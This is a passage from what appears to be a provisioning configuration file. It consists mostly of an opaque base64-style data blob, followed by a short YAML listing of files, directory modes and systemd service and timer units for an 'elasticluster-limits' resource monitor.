hjRBKdsF0SGHzIZcagV9fM1IRRTaXeh6TRsiVRNqxjhyDfYqS0F0/pHNiF0Q5MMgbU6YFhXIbip8bo3pKyPMSHlZPm7zY3hLb3Zh5sq1gzJvYP9UQHNER0Q1R7N8QWxla6yLIkD9jyKqkb1wJDRU796ZBRDh2fhibfTzSl47LaxciKOZdSqeN/ooWbxYhDxSRTiLtILkob0pP34lKvTFCHlrmoU2DTGxuQN3bOVSERNQf8WKbZBF5G6Q3yh1H9nFMIRUReF3FpMxu03tNOFUUIy22mSnxuLqthL/CTs1MKRM7tidU0QSRn7kYyEk80jNP5BMRshEIM3fTjMm2LipyyEzZzJHWHEtzgiZ+1KtPAQZAPiMetfDbjHxcAzIQ7cbYsSgUEGgD66zHj3LBG499N6S4btaI6ykAuk3S3Et9rJPNjNiUJMRkIcwByOeLDKFeFRg8surQCZDcyVIaWSzSNPjjAZNrkc7rSybkRV+W4vgRI5Fe09lC/Bw/gVpbzm1QrE5kiXnkmBYArV45mmjeM59vyxIGRtKxlc1XXvDzH0iDHv1k5ls4gEhBkoc7YcqswTWaGCZCsCjkhgQqra2oMjb744QMEXtxG2dMPXph3SFuRYTWMEvWN4skkMWGkhlvr3msSLVC8i8uZxzpV+JSCkBLIdaqIJ9lnSDHF1arpKSYCJecnNgU76XEGkwCkMmjwr+lhpz0OFZrJ6FSHLPokN1kZdNkHjE6raokqS5IvKCQeNpGqSH/ioGCNRQTMec9mXhiDuRVzT1pe01JRvykhnWV5l7JQUI6joWTh5X5VDHC9wSfdTVbmvOiidvgJ4WjF/hFvnWa84UIP8nHI6Ym5qhA+xdlUdR2WJnJ5ijtyqb+u+yp6CzsmLQmcp7apMk3jF4g/zTyuMej5BEFtud1MmdPhVX6/M7jHeQBHC2RdBnl5NGNmFlDCwdNQ65pwpnqsIGbg5kfZ6fvxl0nuR2Y2D+OE6cCAjlmxC0zBTS0RYZIMtIGwpSUu2/YMSrNMv1pOoo4zbRPayUIpg0UXR/a4geJGIwIHm8/IanL4PT8iBFIWKErA/C6fI6qPw5IoB0em9mfDoNHehtpAH7c5oLwt2Nm92jlOd+VmbHJosXRf8MNF4GcKHVDbU2Gr2xRScicEFDsA7uRJigorLAmFiOuStynZb1NMrJS9K3I11Bbvo2R/Ae0DDgePKDguKUk5e12zRzdMD5Shy+Q5n4xX7PfNBq3PGBJW4U3o6urg9H48uVhk7nCXyFT3uvKJ8Gl/bIH7cWB0MLM2Q9uJh9fewm/8y8PvmylUkj9hnt7SyCdDAX5sgOY/FDCVACPd2ZHymHhrQxZ5uAv56cn5Cj9jajbqJk34LtGaW9QQInjb89Of/gwfZS6g5A+jqPgXJJqnYdFDVVTWBnnIdBPFrOqIIXVVTQbQBqiZhcttutNFcrCfI9G1jy72VY7+DO+dfQ0sCxGHc0hbCQEEsYITk7fHgV/Of2awGJnG0qZS5Wkr3OmBM0Cbb1JUi8lZ4uefBuKkGFxpJaVjDDFaOKepIV8RiaoW5yd4YEIkltFJFMG1Vh8amGWg8eqFnep2OxYxikyhcZPWRi49Mp8X5dJXi2h/n+5xgqcvkECg8VGK7xzDwesvEhsoUJpQbcVgxDHBTt6zn+OIR4xwYZS2booeUT4iyRlpOUCpMgiLhpjynad+cPFdy+RSuXPP/Lnq4N//NW1X+LGvGh+keO+8svAfuWX3v3tldxJcA5fkLD0K2u6x6eTbl2X0f/dDyfvkEwOvvoqeMWlW1YlgicOYDglQGgmXTc35NALaRDoCMVt9g/aOFlPEAxCGWYkYbXJsooLVQwQolAyPJqST7h8Raglyszevr54PQlmZ0fnx/9+9Ja+nb87/vCBv/1w8ua71yffHr1FlMyKbcKfL/XzlX5+QcSdnfzw/ddHZzOMQq++Pf72iOIY/KKXiQ+/eNVaoS3Nnt+lm41ZsGkKj2yRrVN0rhCElUS0bSZZCSheXb84O7y4VNwbullBs4KV2fXR1Aqz9H2Sow67wN1qRRJzZ0vRFqIjBDfPlYqdE8MxUER0ynY04+02S0oRTuLAe0hGlf6nESc4XkvqluAjdZGTGdMqiF8Fl2xUU75dd8rhNJj3cy2Jp+Y3UjP6slvINyi6PbOQXOCfNOETI+fGrFKUL50teF2T9N9siWi+hkMW5xApKRZ3fbkoJeNN6EdWPLUlbHaQyOyY2r5CXJlxlEGkI5xoqks4NebBY8mJQRslPKo31pz0yy0CMq6PchKzg9XghzxDxo2xhKAMTQkQipK8ZPpCamy+CfY3ZMDcsPcpaSTOyGARWuS3KStUakng8p33ghYakhb1IY2kGMvg+O1EK8U0OToDWhZPC2ggwaEwnDKBYNb1NCjemgtu8Zb0DDeTup2kbFVDJGDcf2ln/heyyRtT1jvXEpAVUj1wPQFQaP2wi90hLvczsOOPDAlO+PThZK0te18V2b1kCiVPSyu0HqM3GmH0Gy6qMOnYsVkmpfiEZses1rBEzPYq0qHjWLkjR/jE5X5T+cU3ByJ5aDbpmeGLZKQ9aNNqBic1zUM/r7xnFUaKaB7XuulhnYR4S9Lp0O7V5SGBnbvQQ66OrznN2r7IQuJFjXngTenBlywWs4r0wsqN2kPqUOYHIiEhidoj1lSsyRIPli7S2KNlRLnIJSqlekgBHPKY9NFCX7Ux85Q4xheLgWR6JyGeqCqTzqOqmN+ZWiJ9ikXSDeulhbnnlKHYR5fcIY8qNYse7LjLFebofHZ8fnb0rYAUceGGDYe99/b4rHtPfoITPeSTUzKzlifUxiWNxz5thRyarQ05eKKaEon5HpDeMpmpxaDZSiOZC+77qPkB6dnprVIqzew8gZghf4uOTk6PTi4mQfPrgtbY/OQVN7/OL16/P/JWOWMBmkmmwa13JkkZ9s4H1u756Jor7WPLD7h5km6A+ZBkd1rWQf6hVVK2lWGpvPrpNlab1xNGPyoBmkSaHTaFYLa95KJ0knScCgAXzDTfLqp3YCjJRFHwuyzaoxb5TJHRGVlxQ2PxkDTWMF5tmbpJQ8lq/KoTAocA0QQqcpKhkfRxcCSOJJoOKgncUZ8mFkIERwyElKCFEKlCSR7FQEWM9EG2hTvqOQp6S3zP5M5YV4yxQ4ojjjPgK3aDMR+vWFmT4VyoeXzdK5uTz8imXuwDeCQWStJs1Z3oP4zVDCw296Ys7kyOJc3Tcg4D3Q05OVE15Q9rEELXz0Mh8DS4nKG2PGtUWMgdaHUZ4qUx2pmctUMyrg49XnfGHD0IoP8g0zARmXYeky/ZoE/RukVaseb5JrbhF+PKkF4uiPDCL0VOAbFzZw2X1nfFaHdr4tXMIonmhCmCmYs4C1PBqoXOesgkaqzHjP3ZhE09sTkUCeOuX3LOOSvo5gFsQkcZcqjw/DEstOCIZrZQTO7QVMZrJ/18je3jifV2Z2rJ2CUUl5D/3OWA5Ygz6k9IQrZx0a9V4HaT5uZCXTcfKZbV4q/p9tOs4WUrh0TLCPkJVPdypBHt86IqiBraOTG4nk2x6XYCIB2Z5lsvX+hxGNpFxO5/LoAJlPZXCy7O9ZIC0MQ7WBNAzgjDM5Z75btPTJwq2Z1EPcf0+BtIb3YanuyfVWg6pN+41AxGCnrgTUltNvRUc+etzgZvLMyDYq6jtlfsnCU3jkLUXlb/HfHxG1g6XCqUU+UDsjno2tUKl9+47NQuev6f4bZxvysV0Q7XVETTsHuYlsIm7CW6+NK+0nNDrAQ4DYPXx2iNReFFip5AUIrutlLuthxvTzlYt/vXa2GNmnrKmMB9q5VUF+qiLK1xqkQZ6oLGmDeOGiOWkxnl1AuZYMjmOlnAJmYUaN0bLycNcZnKh5QefJlxeWvfI8XD3FrT0V8CyFSzGE4c7bPul+QnmntN785o1NdkkkrQlIGKoieRGGDeDCAtMvb6NrWqWPTkRHAzte/7iXm7wPcn755dYGeUflzGSGMHrZQOh7sWInUuF65xeKc6fMLeQFdL9aaSmSwkzHnBC2Y6Wwprl+4Ffc+T5ID/xzFDg1c7ehe/7ahixc00yJZnrXIxWltcqwUke1CwF+mtqdg/s4lv3U1EvIHMN1f4vWsT6ZGgW3/isITTa5IgRkraZhW7Mn45Y1BL5C7CPcAqjgMLE7kMDP21p828xxvVOnFJMAXD5jUOOsGrrGqC1g26qwnhqFolr/74ZTjWl8mOYbwhrTzYzShI4J7Fs7doZ/T4qW/GGmtPE33FgHCBkbu1DoWVwJ3tvkBiRk4KC+T7imuL8yEHSVYaSW8bjz5QHdTlTiWl0H6m30yHPwJvnhWV6ffl/ZJV6hBe4VuZn+Rb2IoWUT0TIrt5LH2HSC2h8s4lIx0zL80DRcp8T1KHWlM3jV2SZHG3b26QED6n+85bgz8iKZ4RmpaQoOdoyo/tuzcd8zWXWoRlsIhUGLSNSbrhcIeEuEo+I7Ar+hMtCdDl00vGynWnV6StEn7kSm9HBwDQid3xYzUCN/2gHEEWbDZfbfO7Kp74+2geVuiI3gUPyPRWkt136WT4UCW3ups1mcMdDy8T82DwKFQpadZe5+JGItvxzGEjx4/8kszPzQOoEJMy6oZ6CgcR/PHJVfGs+lEUfkyelxwaE+HocWFcTr6pMhuQTMG/9vRuHCd5QuSXPp5zWxXwS0xzeXB9PdHqBkcIpSZHJt73pgO0GwJ44NgKj3KhjDiO6kJr2e1SzugmveV8nT7XYkuFryvVghxfdTdCbDlq5on4Nm/y2rbGxjaLVokGRj/JIczs8kUiTn+etkbtqqX/JSWvfhunOuGvDXYxM8E1inWOVy88xiNf6Wq6GcbnXKFmkZwR89lpcPjft5GEcpx2ZM3RhLy0FUWXmbnB/lGbh3kuKrKVQ+KQ0LdbH+envnilxD8UBxAclWE5M/l2Daob0XGhKiSDDTBsJwdNImvcad+YyrgD5pH7j2hqQj+koeFFaZxtfl7yQ9fSwcBzTAWKARg85LgS6udiniKUucgght2RB0AzWbpsDAUH1IM201osXSI3Y3fkYAAy1H0JKDEs/ZkH42D8fYzb/mfuxJAS7M8Wjnjz2ECSWExAs/FLL3JZ0UsXS3H0xDz81ZRV2rT9SFUUWsATglR7ViUhwptucmN9C06fxmST4o+XS0Xa+I2iSrkdmUaQWgSuIpWjrstt0a8Syn7dNE9r3bA7CT7mLhE8g31VDAnqbLMW4+CK+jt8EyZ2GgzwVrbwARJDotCg718WMDSp+E6dzQH4m1NUVKsP5sZrwyf7Axoou1bNXofLxMO176uTh49Lvn3YytjyNgP2IOxK2PPw13LTbj1FP0JyZxzZ+G3XY2EdlGbbBmf8xZUhmudFgFMRTKkOTGqdHeeX4q9vaQaNVUOwlsWyG6tOTk++fn/65p37/c3p+/enP3ZQOJyBU8Q9p25UsT5HlmEtgL/nNQH+ng0u8NffTtJwgDBPJ7LR5zvRHz8U2WBEyqm37Gu3HRjzUzKvs10ox2p4brQna71wpKOs5V3OQoSMJRs39NTb0ek3niId9PgFLLKIN5wV60DFoBBI7Zpyin5tYk1rhgdWNgl84zx21tkV4X1XfwgftkfBadSJyKJDUre9E3vRc4nIYLVUF8b8VqyqEDvgzU/I7FH8ELzmviXfDEycELK+nie59OsnXqkzrdB2SgtuDgXAVdFIAqMjhbR6T6wD4VPv5bgVnfOb7XSSvAx+YrvaTXMziqz3PUgGYZAhBbk/DdoeI3sF3oSNi9Gv6uji/8/UguCpvGfYwWvc+o3wqD/4jLYfYOTx82PZSIUjbRKuWzK5h8ODQLqGHLIBD2J46TI8aQfuww27+/7HLTB77tGQJLuylxDio37Nx/pDy23OFb0KPaH8xfWHnpukJOnR3i3bwdT0CdiuUNv2IDW3/4fn8LTbM712zNL89s7MXzhZR+99vNU2cB2jrqjuEsMT24CE4c5+ODnH1oPWiPvomyUc/eX0axKbs6M3F6dnx0f8XISm4BFCLFRE5yUOZwmqDfHRnyTboTup/v7i+w/0KshWconAdnM8rEyzEw4RDKHt3dHZydF7xMReS/qIeEZ/VruKmBRzShlGuhGT7CHZVbyBDRtlr/KTo4sfT8/ekZii+G2iebHeYN9BOcqX1R/++ed5uqx+rtY3X/xM1nj1M5Zamp8pFLyl65v7ZfXqZ3TYpwX9/KfNz8st2eOrKNqD1fj+9IeTi/Ohpvk1xL8Sy/L16em7d0dHH45PvsVqRCj2whFYiqIis8D+jqTGJgkcDTK6SWgIdNzTd91Lhq+KKnzlroZ9QhV+uI8Kn1mCSCtCazkhq5lMLuN4rB0/Vczv8FmU6S3cF3wXF4W/sYpw3yLYHf5ZJ7cCQo1mBHy5NyVN7M1E8pmlpuR7SZmCi/nBBzCFXH8oUW0u+a0xd0sfMaO9EUbj3NdDbpu/2ehRXJKgcRv30G+PFHynHcvrrcL5X9D99JRrURhoPXotbZLz4jaHGbR5U6tNSvSIYiaYshqF54dVgbQbFwERaHNbmD375/htrxRADFdtb4jZiGeurhafX139O+/mkZodbyzy2MOtgXxK2bMTdtv//C49tz9p2dpjNG04ErWa0djtNLJPPLdzyc6PzAnPX4VeFVWqjfjvc/WVphXPYdDuInXbtlgx9TElLSl2TY0+Cj1cjDsQ5qYGM8xE3EJXAvJhlJsQPUiVblyRigxvhEi1fU8NoQh1a7PLuHVISzslyFOFWimTpgxQ++AP6B4fBSPXNCLZNuJcUrt73DuikBH1nJaKltssW0NWQjw69upE3EVMap3bin+hr87FA720Abr2hpvh3p+efnC9cK+/P7o4PX1/evKtX35emLxOlzuv7fMju2htj/ANWA09wtKayP5NKntFirJXWpNG4uagMW7lcbsCHwo5mi9Ae1TDXPdJtjX+0QI7Zj4Y6ITIVvKRfvDCV4XuL2GWd6WSTgq9u9Gu2m42JfbHWXz7u+wkMeqdAtGLy5ajR+aTq8/USOyqF+T05SZ7QQ7Loli/AIpm6eLqM91nxRvnxvYAmqfDR5sWJRR6vwiLT21B8lVhCeOrFkdz0iLD3SY/lhdt55tIP2VTbtQIoHru+VYnoXcWWWfDqEzMbwxtGW26KNgn4eKw1l/YgXBt6jEvJBZpILsw0d4qfRAnv7iMlkDuF2S4CFLxY8JnyE1oalIbScETurcb+9QDfx+EjOrtl074/DP0AObawO+xk+zm4DPIKt0DPsepeGk+sAXWbe6L4/96EfGjaCAEmwJcy9yyRUCNEA2z7m0uI8vEZ9VVBjaL1Ti6+6xClYQ16GxqFIhbyh5FBsYC24ywVRHUgf2GLjlORNE3tU9I95UyUitylCbMnEELeMOu30dOilHcPuk7RosV9wj1gqtuIxeGi5LFwm8pwt+zVQwW1qwrrTx4s5huL0KvzPCryhb2AJ+KuAedPQwp54DzWvrlsZU8uTdVeztZZ5MaM2CjGweygPbPtpWJgdIWBCOVBp6QCyXtw07wBK4APv4l8hPqEOPr/lRKcaQkLzdSOOQeB55dI8INb9P1GyxH0Wh87fODMCnznPad+ZNwnPxJ/TIdsGxbo7+5YmhLsb+Z12VOGlLLOTF6nt1wU9Jzeb3nSp1uTGBowLT3GnikFwtKRDn0z1MVVdkuyZQaEhd/cZpQfD72phiPeHCBaFu/utj7jLekav5K9kUAcDjnntvMekr2mWDL5arIsEnp0zZpQmF6e3bVQLOfFGwKGCRtb2gFmXarAyrspJTZmXC9eAwo792VSfkMRKj9q3x4qzD6t9fkNcjZlNgz7LZ0/k/TA7dZ8Qln9uKA3k9LD3xPDM66/lN2a/6qPMFQZuDZ15uMjX1bnY5OrkCjRKQX7C4F69zrb+tf6k9nmvwLbbd/Yt0f0pESUA6A2TsVOmjSMvjQpMfs/fHJu3M+FOC/XjwCzKcXeyMmfnMaBfM4c7A04z/Qb95PxSfZ5bQg2XGJbMnVZ71gFYpXnJnChq3HJxdk9F5zrqOLMITqVf0560SkE85Pv7n48TUnM2xexNR+WqSgEN792lalJkkSe4CvJsqQaHlI+NDLpX8AEB+iRUwnZ5acH5399fgNJ3nCkRilxf6mTO9pzfucEciTTXOhXm9GPNk2h2PE5w30YkI2ZRwQkL3mguMLes8vVr5Nqzuv50kyfqZyOsXG4S0lwB2nYAhsDspxviCn1/3tF/Z0kOjj9ca1pPM/WlW0U3tuFb8mVk0UlhwKe919lc9zyBOcofZoh5F2SqaEvcROkj+VPQMddyzLPHUH573t08HYmSYBR/sLF7NTF3YORUC7v7tfFJQjE5K2PGBz3jN+LR+NQ7pZozFyhbLFnFRx1S4EbpAEK22zj5+ueOHt69jQaNhzGrYv3SelWr+xf24s9trjVHd/y6NfBKmZs+C7yOTkgUJFR/hP2FyjlWzLikICOWaPadwmjtK6NfOrg3/oBYLYbSJvsl0UGWYwxjbOmiqbII1uxxfvbW0ZQ+Ee+7REqF885NonJ4S0xSqJvUS31rumv9RGeb9AZqgrRPG2R1eM7Up7wSVSiu3g2MsstarmvAU+79ntj+pQPV02gOmxNPbXdOrSDdqx3A4ZLJc37cx7g1mhXuPMcHHV9nh51LErZlRJ1DzVWFdkpBu+OCEc94gDNJqF9uFbCuHRThvYEDW63MPgNUNJk7WnAFSdvAhGQMSoMQc2G2XVCAPagrM1bgNiu63tU/f6ttjIbu/shu+8EztT/5FAir1hY9v16EfnnAYmN+82yduMZONcP5xt17BkPz4Ju+hnFin+RvMO5xNdSUvJ7JCsdsKPiZ5NGuGko5Oi5sZ4TR+Jpqj1+DQYrZ3RE5JxBN8gw/qs2Y9hpGGsfz1sMQaQ98IrMowHDi4dGOSXWX+vwfB44H1VbR8fwd/K3RzJ2XuKSdudY2ATh0i3Z+VbGrVl6p7jXttZ0AWhpftbAtSjDk/j/fREyO+ZaiXc3I09/6GP5Oye3c3rcP/J6Tt9cwgfNqcgeUXbMu3T1OV3Wq5OK5vT6FMBrNWfn7EI83PahexlBHuJBZsp/IiZbRNdki58pJEWqtXb1Tt2ymabRvvIg/bjw3zzazLHCm3YYzDr5o8DBaiXQbGe+dg7otZJ8jZdwHwetDLDjUTY4xlT+09TOI/X1vE4aPaviCmkSxpxur76wcPGBzl6wNhxz/OzR5AXeixazOCoObAph04KIPHaAYJYwe284tmaJif8Ix9vyfDGE5u8MHa9UkWABUO1nPf92aNavJQHn4HTSyLbM1BirDt2CdtulMhphmKzKXQres3BjYQ4fvjEewzuzKbuJnwXCJgIkxw4aRziKyWRAXKaOzs3O9Jt03HEOE0sPOw58YTRgFOjDoU3YoNHZVKOEbxrbijnvDYltbF1YSv45ytbmnjGn2sn7rzTLVyWTGbrhT2aNbbSwofNMctNL7HlAVszGxyKzcBpdSJKKeJH0HY2A+ZGsxkEazYb2fIjxGwPp/Dhn+C4fHlIq9jb46PfsgK9cjts0MS/ZNCcmWaHQNrN+szdJFwyr9N7eMmami+IO3hf2nLpJd8e+Awp9CDi+BJTo6awsHV0OzRW8SMaMJoKO59HzEzNzshE/gEgKeDrvxPky4juk5VOHTkjSmoxAAGdajieyzvT+ypf6Wn1lbSCyKlW/5cTf1d5vx4teNoHkkyZ4PibT0pM/m/8G12tf4WLz4Ml8g39M1z/v1N5nK3zEnVNUPaRQTR1bIdgxfRb83LnR6/P3nw3Oz96c3ryFpkoOT3OpnVy5ZQ8Rb9wgnavSpoybjxjx+698mvYilxcv4BrH/A2jfOdfrsD87dKC0dTbPZ9oWCG4z1fXCO0m6Pb8Q3Hyiqs/pmLWrq5tr/LRvpQrve7QySpM5aExWjvhW2z8XXkL7kkk+CvKJ97kQlH61vuH7AqgP9hK181ENO31bD7R/qaEB7nRVpNV4UKm1/gHkfYGzf8DzHoESjazMINM/2HintTZsmm0pM8nCdlY/fG5es6WTal4Pt87cOkunPhSIrhYlsDhXUtLQIwr/3++34+oz+a4J/TSSCCJTsIUUkiVDKzQ1DIAR1a8mqwLVu0I6FM+/SO7skdnmPouYTB3n2BTfyZGUyKejibiIFlh71Klhxr84mvqnYmgR0J5WffXZk4HRgd3RO8Nna34jR9VoRbro7gKBxK3GrMAC5Rp6OV7CB2d9vQ26EoOMS77bkwA0fLYN0RV9YtXLIy/OsGzRLlAHDlgqkAje0fhvSY/y/NyBvi94fta38jqxi2deO45cBAz87YTTDTA60hMnD4BHzKZehx4H/vhIhgvYrpiHxUU4u3IAga/WZ/h/2a68Pf4W5z/eBaq/B8GacFh7Y103Yoi5iOcA8lDc7w4v11gbP2KyCZSJ7gH8hS5t5tDJ4Y6xHo4/Hv/hvuEFdq", "", "/tmp", "/dev/shm", "/run"], "demand": false}]}
    /var/lib/elasticluster-limits/monitor.py: *id014
    /var/lib/elasticluster-limits/stop-first: *id015
    /var/units:
      mode: '755'
    /var/units/active:
      mode: '755'
    /var/units/active/elasticluster-limits-monitor.service: *id016
    /var/units/active/elasticluster-limits.timer: *id017
    /var/units/enabled:
      mode: '755'
    /var/units/enabled/elasticluster-limits-monitor.service: *id018
    /var/units/enabled/elasticluster-limits.timer: *id019
